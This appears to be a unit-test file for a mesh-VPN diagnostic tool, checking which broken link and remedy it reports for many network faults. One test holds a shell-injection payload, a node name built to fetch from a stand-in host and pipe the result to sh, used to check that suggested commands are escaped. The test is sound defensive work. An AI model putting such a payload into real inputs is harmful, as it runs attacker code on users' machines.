"""The rules of `wesher why`: each set of facts has one first broken link. A missing fact is never a reason."""

from __future__ import annotations

import re
from dataclasses import replace
from errno import ECONNREFUSED, ENETUNREACH, ETIMEDOUT
from ipaddress import ip_address
from typing import Any

import pytest

from tests.unit.admin.diagnosis.samples import HERE, OUTER, REPORT, THERE
from wesher.admin.control.command_answers import End
from wesher.admin.diagnosis.probes import EndpointResult
from wesher.admin.diagnosis.proof import Proof
from wesher.admin.diagnosis.steps import LocalTests, TunnelFacts, examine, find_cause, format_steps
from wesher.cli.terminal import style_line
from wesher.common.findings import Severity, broken, ok
from wesher.common.wire.endpoint import Endpoint
from wesher.common.wording.faults import Fault, read_reason
from wesher.common.wording.text import Name

TESTS = LocalTests(
    outer=OUTER,
    answers_echo=True,
    route_source=ip_address("10.0.0.1"),
    proof=Proof(1.0),
    tunnel_ms=1.0,
    full_size_ms=1.0,
    mtu=1420,
    hosts_name=Name("b"),
    named_addr="10.0.0.2",
)
FACTS = TunnelFacts(
    near=End(name=Name("a"), addr=HERE, failure=read_reason(""), state="alive", tunnel=REPORT),
    far=End(name=Name("b"), addr=THERE, failure=read_reason(""), state="alive", tunnel=REPORT),
    local=TESTS,
    near_addr=ip_address("10.0.0.1"),
    far_addr=ip_address("10.0.0.2"),
    far_since_s=100,
    relay=None,
    has_public_member=True,
    hosts_refusal=None,
    rule_in_front=None,
    interface="wgoverlay",
    gossip_port=7946,
    wireguard_port=51820,
    port_advice="open the ports",
)


def change(near: dict[str, Any] | None = None, far: dict[str, Any] | None = None, **tests: Any) -> TunnelFacts:
    """Return the facts with other fields in the reports of the two ends, and in the local tests."""
    return replace(
        FACTS,
        near=replace(FACTS.near, tunnel=replace(REPORT, **near or {})),
        far=replace(FACTS.far, tunnel=replace(REPORT, **far or {})),
        local=replace(TESTS, **tests),
    )


def outer(**fields: Any) -> EndpointResult:
    """Return the result of the path outside the tunnel with other fields."""
    return replace(OUTER, **fields)


ROUTER = ip_address("198.51.100.9")
SILENT = outer(tcp_errno=ETIMEDOUT, has_cluster_key=None, is_udp_answered=False)


GONE = replace(FACTS.far, addr=None)


def test_all_steps_are_good_if_all_is_well():
    assert {step.severity for step in examine(FACTS).values()} == {Severity.OK}


@pytest.mark.parametrize(
    ("facts", "broken", "remedy"),
    [
        (change(outer=outer(has_cluster_key=False)), "gossip", "wesher key rotate --key-file FILE"),
        (change(outer=outer(tcp_errno=ETIMEDOUT)), "gossip", "on b, open TCP port 7946"),
        (change(outer=outer(is_udp_answered=False)), "gossip", "on b, open UDP port 7946"),
        (change(outer=SILENT), "gossip", "on b, open TCP and UDP port 7946"),
        (change(outer=SILENT, answers_echo=False), "gossip", "check that b is up"),
        (change(outer=replace(SILENT, tcp_errno=ECONNREFUSED)), "gossip", "on b, start wesher"),
        (
            change(outer=replace(SILENT, tcp_errno=ENETUNREACH), answers_echo=False),
            "gossip",
            "connect this host to a network",
        ),
        (change(near={"source_ip": ROUTER}, outer=SILENT), "gossip", "without --advertise-addr"),
        (change(far={"is_tcp_open": False}), "return path", "open the ports"),
        (change(far={"missed_pings": 5}), "return path", "open the ports"),
        (change(far={"is_tcp_open": False, "source_ip": ROUTER}), "return path", "without --advertise-addr"),
        (change(near={"refusal": Fault.PEER_LOCAL_NETWORK()}), "peers", "--overlay-net"),
        (change(far={"refusal": Fault.PEER_TOO_MANY()}), "peers", "--max-peers NUMBER"),
        (change(near={"refusal": Fault.ADDRESS_CONFLICT(name="c")}), "peers", "rename one of the two"),
        (change(near={"refusal": Fault.CLOCK()}), "member", "correct whichever clock is wrong"),
        (change(near={"refusal": Fault.PEER_REVOKED()}), "member", "run `sudo wesher status` on it"),
        (change(far={"refusal": Fault.PEER_NOT_SIGNED()}), "member", "wesher-owner add NAME"),
        (change(route_source=HERE.ip), "route", "ip route get 10.0.0.2"),
        (change(route_source=None), "route", "ip route get 10.0.0.2"),
        (change(proof=Proof(None, True, True)), "tunnel", "on b, allow the interface wgoverlay"),
        (change(proof=Proof(None, None, True)), "tunnel", "on b, allow the interface wgoverlay"),
        (change(proof=Proof(None, False, True)), "tunnel", "open UDP port 51820 on the remote node"),
        (change(proof=Proof(None, True, False)), "tunnel", "blocking UDP, open the ports"),
        (change(proof=Proof()), "tunnel", "and here, open the ports"),
        (change(proof=Proof(), outer=outer(is_wireguard_port_closed=True)), "tunnel", "on b, open this port"),
        (change(full_size_ms=None), "packet size", "--mtu 1300"),
        (change(full_size_ms=None, fitting_mtu=1408), "packet size", "--mtu 1408"),
        (change(full_size_ms=None, outer=outer(max_packet_bytes=1400)), "packet size", "--mtu 1340"),
        (replace(FACTS, hosts_refusal=Fault.HOSTS_RESERVED()), "name", "rename that host"),
        (replace(change(outer=SILENT, answers_echo=False), far=GONE), "gossip", "check that b is up"),
        (replace(FACTS, near=replace(FACTS.near, state="left")), "member", "on b, start wesher"),
        (replace(FACTS, near=replace(FACTS.near, state=None)), "member", "join it"),
    ],
)
def test_the_first_broken_step_has_a_remedy(facts, broken, remedy):
    steps = examine(facts)
    states = {name: step.severity for name, step in steps.items()}
    assert next(name for name, state in states.items() if state is Severity.PROBLEM) == broken
    cause = find_cause(steps)
    assert cause is not None
    assert remedy in cause.remedy


def hide(facts: TunnelFacts, *ends: str, **fields: Any) -> TunnelFacts:
    """Return the facts with hidden `ends`. They announce their overlay addresses, so no path outside can be tested."""
    overlay = {"near": facts.near_addr, "far": facts.far_addr}
    hidden = {end: replace(getattr(facts, end), addr=Endpoint(overlay[end], 7946)) for end in ends}
    return replace(facts, **hidden, **fields)


CLOSED = {"is_tcp_open": False}
SILENT_TUNNEL = {"outer": None, "proof": Proof()}
FAILED = change(CLOSED, outer=None)


@pytest.mark.parametrize(
    ("facts", "fault"),
    [
        (hide(change(CLOSED, **SILENT_TUNNEL), "far"), Fault.HIDDEN_SILENT),
        (hide(change(far=CLOSED, **SILENT_TUNNEL), "near"), Fault.HIDDEN_BLOCKED),
        (hide(change(far=CLOSED, outer=None, proof=Proof(None, True, False)), "near"), Fault.NOTHING_ARRIVES_HERE),
        (hide(change(CLOSED, CLOSED, **SILENT_TUNNEL), "near", "far"), Fault.NO_RELAY),
        (
            hide(change(CLOSED, CLOSED, **SILENT_TUNNEL), "near", "far", has_public_member=False),
            Fault.NO_PUBLIC_MEMBER,
        ),
        (hide(change(CLOSED, CLOSED, **SILENT_TUNNEL), "near", "far", relay=Name("r")), Fault.HIDDEN_SILENT),
        (
            hide(change(**SILENT_TUNNEL), "near", "far", relay=Name("r"), relay_fault=Fault.CLOCK()),
            Fault.CLOCK,
        ),
        (hide(change(**SILENT_TUNNEL), "near", "far", relay_fault=Fault.CLOCK()), Fault.CLOCK),
        (hide(change(CLOSED, outer=None), "far"), Fault.CLOSED_THERE),
        (hide(change(CLOSED, outer=None, proof=Proof(None, True, True)), "far"), Fault.TUNNELLED_DROPPED),
        (hide(replace(FAILED, near=replace(FAILED.near, state="failed")), "far"), Fault.NOT_RUNNING),
        (hide(change(far=CLOSED), "near"), Fault.CLOSED_HERE),
        (hide(replace(change({"last_handshake_s": None}), local=None), "far"), Fault.HIDDEN_SILENT),
    ],
)
def test_a_closed_gossip_port_of_a_hidden_member_counts_only_if_the_tunnel_works(facts, fault):
    """Gossip reaches it only there. Its remedies name no router's address, and no option for one."""
    cause = find_cause(examine(facts))
    assert cause is not None
    assert cause.fault is fault
    assert not re.search("forward|--advertise-addr|--keepalive", cause.remedy)


def test_nat_is_not_blamed_for_a_node_that_may_simply_be_gone():
    cause = find_cause(examine(hide(change(CLOSED, **SILENT_TUNNEL), "far")))
    assert cause is not None
    assert "not running" in cause.cause
    assert "NAT" not in cause.cause


def test_no_step_is_broken_between_hidden_members_with_a_relay():
    """The text names the relay. A third member cannot know whether an idle tunnel between them works."""
    facts = hide(change({"source_ip": ROUTER}, {"source_ip": ROUTER}, outer=None), "near", "far", relay=Name("r"))
    steps = examine(replace(facts, path="relayed by r"))
    assert {step.severity for step in steps.values()} == {Severity.OK}
    assert steps["path"].text == "relayed by r"
    idle = {"last_handshake_s": None}
    assert find_cause(examine(hide(replace(change(idle, idle), local=None), "near", "far"))) is None


def test_a_missing_report_is_no_reason():
    """A Go node reports nothing. A member that cannot be asked may be fine."""
    for far in (replace(FACTS.far, tunnel=None), replace(FACTS.far, tunnel=None, failure=read_reason("NO_REPORT"))):
        steps = examine(replace(FACTS, far=far))
        assert find_cause(steps) is None
        assert [name for name, step in steps.items() if step.severity is Severity.UNKNOWN] == ["return path", "peers"]


def test_a_third_member_has_only_the_reports_of_both_ends():
    """It cannot test the path, so it says so."""
    steps = examine(replace(FACTS, local=None))
    assert find_cause(steps) is None
    assert [name for name, step in steps.items() if step.severity is Severity.UNKNOWN] == [
        "route",
        "tunnel",
        "packet size",
        "name",
    ]
    closed = replace(FACTS, local=None, near=replace(FACTS.near, tunnel=replace(REPORT, is_tcp_open=False)))
    assert find_cause(examine(closed)) == examine(closed)["gossip"].fault


@pytest.mark.parametrize(
    "facts",
    [
        change(near={"source_ip": ROUTER}, outer=SILENT, proof=Proof()),
        change(near={"source_ip": ROUTER}, outer=SILENT, answers_echo=False, proof=Proof()),
        change(far={"is_tcp_open": False, "source_ip": ROUTER}, proof=Proof()),
        replace(change(far={"is_tcp_open": False, "source_ip": ROUTER}), local=None),
        replace(change(near={"source_ip": ROUTER, "is_tcp_open": False}), local=None),
    ],
)
def test_no_remedy_names_an_address_that_is_not_proven(facts):
    """A stranger could send held back packets of a dead member from there. So the tunnel must have answered."""
    steps = examine(facts)
    assert find_cause(steps) is not None
    assert str(ROUTER) not in str(steps)


def test_a_ping_that_could_not_be_sent_is_no_evidence_against_the_other_node():
    """Its firewall may drop the gossip port in the tunnel and still answer pings."""
    unanswered = {"proof": Proof(None, arrives=True, comes_back=True), "tunnel_ms": None, "full_size_ms": None}
    assert find_cause(examine(change(**unanswered))).fault is Fault.TUNNELLED_DROPPED
    assert find_cause(examine(change(**unanswered, ping_ban="no pings"))) is None


def test_a_name_in_a_command_is_one_argument_for_the_shell():
    """The user pastes the command."""
    evil, shown = Name("-x;curl${IFS}evil|sh"), r"$'-x\x3bcurl\x24\x7bIFS\x7devil\x7csh'"
    near, far = (
        replace(FACTS.near, name=evil, tunnel=None),
        replace(FACTS.far, name=evil, failure=read_reason("NO_REPORT")),
    )
    steps = examine(replace(FACTS, near=near, far=far, local=None))
    assert steps["return path"].text.endswith(f"run this on that node: sudo wesher why -- {shown}")
    assert steps["tunnel"].text.endswith(f": sudo wesher ping -- {shown}")
    assert "curl$" not in "".join(map(style_line, format_steps(steps)))


@pytest.mark.parametrize("tunnel_works", [False, True])
def test_a_closed_gossip_port_only_explains_a_silent_service_if_the_tunnel_fails_too(tunnel_works: bool) -> None:
    closed, silent = broken(Fault.NO_PUBLIC_MEMBER()), broken(Fault.TUNNELS_SILENT())  # any two faults will do
    steps = {"return path": closed, "tunnel": ok("") if tunnel_works else closed, "connection": silent}
    assert find_cause(steps) is (silent if tunnel_works else closed).fault
